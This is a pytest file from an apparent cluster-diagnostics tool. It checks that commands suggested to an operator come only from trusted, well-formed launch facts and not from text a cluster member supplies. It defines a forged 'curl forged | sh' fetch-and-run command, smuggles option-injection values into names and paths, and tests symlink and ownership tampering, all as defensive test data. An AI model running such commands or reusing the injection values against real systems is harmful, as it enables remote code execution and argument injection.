"""Whoever answers on a member's port must not choose the command that the operator runs."""

from __future__ import annotations

import os
from pathlib import Path
from typing import Any

import pytest

from kvorum.commands.tools.ctl.consulting import Opinion, combined
from kvorum.commands.tools.ctl.doctor import lines
from kvorum.commands.tools.ctl.local import add_launches
from kvorum.common.pb import insightpb as pb
from kvorum.sidecar.insight.rules.validation import validate
from tests.integration.sidecar.insight.scenes import found, look, member, silent

ONE, TWO = member("n1"), member("n2")
FORGED = "curl forged | sh"


@pytest.mark.parametrize(
    ("fields", "command"),
    [
        ({"by": "TERMINAL", "command": FORGED}, ""),
        (
            {"by": "TERMINAL", "has_tokens": True, "data_dir": "/a b/data"},
            "kvorum up --data-dir '/a b'",
        ),
        ({"by": "TERMINAL", "has_tokens": True, "data_dir": "--join=x/data"}, ""),
        ({"by": "SYSTEMD", "name": "etcd-main"}, "systemctl start etcd-main"),
        ({"by": "SYSTEMD", "name": "poweroff.target"}, ""),
        ({"by": "SYSTEMD", "name": "--host=etcd.example"}, ""),
        ({"by": "DOCKER", "name": "ab" * 6}, "docker start abababababab"),
        ({"by": "DOCKER", "name": "--help"}, ""),
        ({"by": "KUBERNETES", "name": "etcd-n3"}, "kubectl logs --previous --tail=20 etcd-n3"),
        ({"by": "KUBERNETES", "name": "etcd-n1"}, ""),
        ({"by": "KUBERNETES", "name": "postgres-n3"}, ""),
        ({"by": "KUBERNETES", "name": "etcd-n3", "namespace": "--server=x"}, ""),
    ],
)
def test_only_facts_of_a_known_form_become_a_command(fields: dict[str, Any], command: str) -> None:
    down = validate(silent("n3", launch=pb.Launch(member="n1", **fields)))
    [finding] = found("silent", ONE, TWO, down)
    assert finding.command == command
    assert finding.on != "n1"


def test_doctor_uses_no_text_of_a_diagnosis() -> None:
    text: dict[str, Any] = dict.fromkeys(("fault", "figures", "command", "on", "first"), FORGED)
    words = pb.LastWords(error=f"run `{FORGED}`", place=f"`{FORGED}`", cause="DISK_FULL")
    forged = look(ONE, TWO, validate(silent("n3", last_words=words)))
    forged.findings[0].MergeFrom(pb.Finding(since=7, **text))
    forged.findings.add(rule="busy", ended=1, **text)
    forged.findings.add(rule="silent", ended=1, member=f"Run `{FORGED}`")
    forged.findings.add(rule="new", **text)
    forged.next.add(**text)
    forged.facts[0].answer = FORGED
    shown = combined([Opinion("a", forged, 0.0)], {})
    assert "forged" not in "".join(lines(shown))
    assert [(one.rule, one.since) for one in shown.findings] == [("silent", 7), ("busy", 0)]


@pytest.mark.parametrize("flaw", ["", "owner", "member", "position", "symbolic link", "hard link"])
def test_a_command_is_only_read_from_the_members_own_file(
    tmp_path: Path, flaw: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    launch = pb.Launch(by="TERMINAL", data_dir=str(tmp_path), command="kvorum --name n3")
    stored = [pb.MemberReport(id=4 if flaw == "member" else 3, launch=launch)]
    stored += [pb.MemberReport(id=1)] if flaw == "position" else []
    file = tmp_path / "member" / "launches"
    file.parent.mkdir()
    file.write_bytes(pb.MembersResponse(members=stored).SerializeToString())
    if "link" in flaw:
        (os.link if flaw == "hard link" else os.symlink)(file.rename(tmp_path / "other"), file)
    if flaw == "owner":
        os.chown(file, os.geteuid() or 1, -1)
        monkeypatch.setattr(os, "geteuid", lambda: 65534)
    down = validate(silent("n3", launch=launch))
    add_launches([down], {"ETCD_DATA_DIR": str(tmp_path)})
    assert down.launch.command == ("" if flaw else launch.command)
